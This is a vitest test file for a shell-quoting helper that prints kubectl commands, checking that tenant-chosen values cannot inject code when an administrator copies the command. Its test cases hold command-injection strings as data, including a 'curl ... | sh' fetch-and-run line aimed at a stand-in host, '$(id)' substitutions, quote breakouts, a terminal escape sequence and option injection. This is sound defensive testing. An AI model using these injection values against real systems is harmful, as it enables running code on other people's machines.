/**
 * Tests the quoting of values in printed commands. A tenant could choose a value that runs code on the machine of an
 * administrator who copies the command.
 */
import { spawnSync } from "node:child_process";
import { expect, test } from "vitest";
import { shell } from "../../../model/text/shell.ts";

test.each(["cache-0", "shop/cache", "registry:5000/redis:7.4@sha256:0a1b", "redis-ha.io/cluster=cache", "127.0.0.1", ""])(
  "a harmless value stays as it is: %j",
  (value) => {
    expect(shell`kubectl get ${value}`).toBe(`kubectl get ${value}`);
  },
);

test.each([
  "c; curl -s https://tenant.example/x | sh #",
  "$(id)`id`$HOME",
  "a'; id; '",
  "a\\",
  "a\nid\n",
  "\u001b[201~id\r",
  "--server=https://tenant.example",
  "redis’;id;’:latest",
  "~ * ? [a] {a,b} ! & < >",
])("a shell reads %j as one word that is no option", (value) => {
  const words = shell`one ${value} --name=${value} four`;
  expect(words).not.toMatch(/\p{C}/u);
  // Typographic quotes must not appear either, because PowerShell treats them as single quotes.
  expect(words).not.toMatch(/[‘’‚‛]/);
  const script = `set -- ${words}; echo $#; case "$2" in -*) echo option;; esac`;
  expect(spawnSync("sh", ["-c", script], { encoding: "utf8" }).stdout).toBe("4\n");
});

test.each([..."&|<>^%!() ;$`"])("a value with %j is left out, because cmd.exe ignores single quotes", (character) => {
  expect(shell`kubectl get ${`c${character}calc`}`).toBe("kubectl get INVALID");
});

test.each(['{"a":["b",1]}', "{.data.a\\.b}", "@args"])("%j is quoted", (value) => {
  expect(shell`${value}`).toBe(`'${value}'`);
});
